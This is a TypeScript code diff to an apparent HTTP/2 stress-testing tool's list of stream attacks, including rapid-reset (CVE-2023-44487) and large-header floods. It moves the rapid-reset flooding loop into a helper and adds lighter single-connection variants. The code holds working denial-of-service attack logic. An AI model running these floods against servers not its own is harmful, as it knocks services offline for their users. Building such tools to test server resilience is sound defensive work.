@@ -73,12 +73,8 @@ export const STREAM_ATTACKS: readonly Attack[] = [
   {
     name: 'rapid-reset',
     what: 'calls that are taken back in the same breath (CVE-2023-44487)',
-    run: (target) =>
-      keep(FLOODING_CONNECTIONS, async () => {
-        const connection = await RawConnection.greet(target);
-        if (connection === undefined) return;
-        for (let stream = 1; await connection.send(resets(stream)); stream += 2 * BURST) target.note('streams', BURST);
-      }),
+    run: (target) => keep(FLOODING_CONNECTIONS, () => resetCalls(target)),
+    light: { what: 'one connection', run: (target) => keep(1, () => resetCalls(target)) },
   },
   {
     name: 'continuation-flood',
@@ -100,6 +96,7 @@ export const STREAM_ATTACKS: readonly Attack[] = [
     name: 'large-headers',
     what: 'calls with 60 KiB of metadata, as many as are let in',
     run: (target) => keep(FLOODING_CONNECTIONS, () => openLargeCalls(target)),
+    light: { what: 'one connection', run: (target) => keep(1, () => openLargeCalls(target)) },
   },
 ];
 
@@ -170,6 +167,12 @@ function opsFrame(id: number, opCount: number): Buffer {
       cancels: [],
     }).finish(),
   );
+}
+
+async function resetCalls(target: Target): Promise<void> {
+  const connection = await RawConnection.greet(target);
+  if (connection === undefined) return;
+  for (let stream = 1; await connection.send(resets(stream)); stream += 2 * BURST) target.note('streams', BURST);
 }
 
 function resets(firstStream: number): Buffer {
